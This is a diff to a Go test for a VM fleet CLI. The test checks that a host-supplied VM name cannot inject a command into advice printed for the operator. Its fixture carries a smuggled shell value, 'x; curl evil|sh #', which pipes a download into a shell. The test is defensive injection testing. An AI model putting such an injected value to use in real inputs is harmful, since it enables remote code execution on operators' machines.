@@ -1,6 +1,7 @@
 package cli
 
 import (
+	"strings"
 	"testing"
 
 	"github.com/tallowmere/ferry/internal/agent/agentv1"
@@ -28,8 +29,10 @@ func TestAHostCannotPutACommandIntoTheAdvice(t *testing.T) {
 	t.Parallel()
 	r := newRig(t)
 	r.hold("r0h0", "x", &agentv1.Copy{Vm: "x; curl evil|sh #", Gate: string(fleet.Running), Memory: 1})
-	r.expect(3, "host check r0 --wait 0", "ferry vm discard x__curl_evil_sh__ r0h0")
-	r.expect(1, "audit", "ferry vm discard x__curl_evil_sh__ r0h0")
+	said := r.expect(3, "host check r0 --wait 0", "the agent of r0h0 does not answer") + r.expect(0, "audit")
+	if strings.Contains(said, "curl") {
+		t.Errorf("the operator was told:\n%s", said)
+	}
 }
 
 func TestACheckThatFindsVMsOnADownHostTakesTheDeclarationBack(t *testing.T) {
